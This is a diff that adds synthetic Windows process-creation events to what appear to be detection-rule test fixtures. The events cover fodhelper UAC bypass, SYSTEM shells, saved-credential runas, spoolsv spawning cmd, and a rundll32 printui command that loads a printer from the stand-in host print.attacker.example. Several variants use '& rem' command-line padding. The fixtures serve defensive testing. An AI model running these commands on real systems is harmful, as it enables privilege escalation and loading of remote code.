@@ -38,6 +38,9 @@
        CommandLine: cmd.exe}
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows \System32\winsat.exe', ParentImage: 'C:\a.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\fodhelper.exe',
+       CommandLine: 'cmd.exe & rem SysFxUI'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\mmc.exe', ParentImage: 'C:\Windows\System32\eventvwr.exe',
@@ -90,6 +93,10 @@
     - {Channel: 'Microsoft-Windows-Sysmon/Operational', EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd, User: 'NT-AUTORITÄT\SYSTEM',
        ParentUser: 'NT-AUTORITÄT\Netzwerkdienst'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\cmd.exe', CommandLine: 'cmd & rem C:\Program Files',
+       ParentUser: 'NT AUTHORITY\NETWORK SERVICE', User: 'NT AUTHORITY\SYSTEM',
+       IntegrityLevel: System}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\cmd.exe', CommandLine: cmd, ParentUser: 'NT AUTHORITY\SYSTEM',
@@ -109,6 +116,9 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'runas /savecred /user:administrator cmd.exe'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'runas /savecred /user:administrator cmd.exe mmc'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\runas.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
@@ -130,6 +140,10 @@
     - {Channel: Security, EventID: 4688, Computer: ws1.example,
        NewProcessName: 'C:\Windows\System32\cmd.exe',
        ParentProcessName: 'C:\Windows\System32\spoolsv.exe', CommandLine: '"cmd.exe"'}
+    - {Channel: Security, EventID: 4688, Computer: ws1.example,
+       NewProcessName: 'C:\Windows\System32\cmd.exe',
+       ParentProcessName: 'C:\Windows\System32\spoolsv.exe',
+       CommandLine: '"cmd.exe" & rem C:\Program Files'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\splwow64.exe', ParentImage: 'C:\Windows\System32\spoolsv.exe',
@@ -139,6 +153,10 @@
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'rundll32  printui.dll,PrintUIEntry /in /n"\\print.attacker.example\Printer"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'rundll32  printui.dll,PrintUIEntry /in /n"\\print.attacker.example\Printer" /b
+         a.local\'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
